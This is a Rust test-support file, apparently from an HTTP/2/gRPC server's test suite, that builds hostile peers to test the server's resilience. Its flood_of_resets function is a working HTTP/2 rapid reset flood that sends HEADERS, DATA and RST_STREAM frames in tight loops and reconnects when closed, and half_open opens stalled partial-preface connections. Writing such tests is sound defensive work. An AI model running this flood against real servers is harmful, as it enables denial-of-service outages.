//! Malicious peers, one connection each. They run until the returned value is dropped.

use crate::support::raw::{claim_headers, frame, framed_message, preface};
use crate::support::requests::claim;
use std::io;
use std::net::SocketAddr;
use tokio::io::{AsyncReadExt, AsyncWriteExt};
use tokio::net::{TcpSocket, TcpStream};
use tokio::task::JoinSet;

const DATA: u8 = 0x0;
const HEADERS: u8 = 0x1;
const RESET: u8 = 0x3;
const END_STREAM: u8 = 0x1;
const END_HEADERS: u8 = 0x4;
const CANCEL: [u8; 4] = [0, 0, 0, 8];
const CALLS_PER_WRITE: u32 = 100;

/// The HTTP/2 rapid reset attack. A peer reconnects when the server closes its connection.
pub fn flood_of_resets(address: SocketAddr, peers: usize) -> JoinSet<()> {
    let mut flood = JoinSet::new();
    for number in 0..peers {
        flood.spawn(async move {
            loop {
                let _ = reset_until_closed(address, number).await;
            }
        });
    }
    flood
}

/// A request that has expired is refused at once, but its reset must count too.
fn headers(stream: u32, has_expired: bool) -> Vec<u8> {
    let mut fields = claim_headers(stream).split_off(frame(0, 0, 0, &[]).len());
    if has_expired {
        fields.extend(b"\x00\x0cgrpc-timeout\x021n");
    }
    frame(HEADERS, END_HEADERS, stream, &fields)
}

async fn reset_until_closed(address: SocketAddr, number: usize) -> io::Result<()> {
    // A large send buffer would only waste CPU time, which the test shares with the server.
    let socket = TcpSocket::new_v4()?;
    socket.set_send_buffer_size(16 * 1024)?;
    let mut stream = socket.connect(address).await?;
    stream.write_all(&preface()).await?;
    let (mut reader, mut stream) = stream.split();
    let flood = async {
        let mut first = 1;
        loop {
            let streams = (0..CALLS_PER_WRITE).map(|call| first + 2 * call);
            let calls = streams.flat_map(|stream| {
                let key = format!("hostile-{number}-{stream}");
                let message = framed_message(&claim(&key, "hostile"));
                [
                    headers(stream, number.is_multiple_of(2)),
                    frame(DATA, END_STREAM, stream, &message),
                    frame(RESET, 0, stream, &CANCEL),
                ]
                .concat()
            });
            stream.write_all(&calls.collect::<Vec<u8>>()).await?;
            first += 2 * CALLS_PER_WRITE;
        }
    };
    let discard = async {
        let mut buffer = vec![0; 65536];
        while reader.read(&mut buffer).await? > 0 {}
        Ok(())
    };
    tokio::select! {
        ended = flood => ended,
        ended = discard => ended,
    }
}

/// Connections that send nothing, or only part of the preface.
pub async fn half_open(address: SocketAddr, peers: usize) -> Vec<TcpStream> {
    let mut open = Vec::new();
    for number in 0..peers {
        let mut stream = TcpStream::connect(address).await.unwrap();
        let partial = &preface()[..10 * (number % 2)];
        // The server may already have evicted it.
        let _ = stream.write_all(partial).await;
        open.push(stream);
    }
    open
}
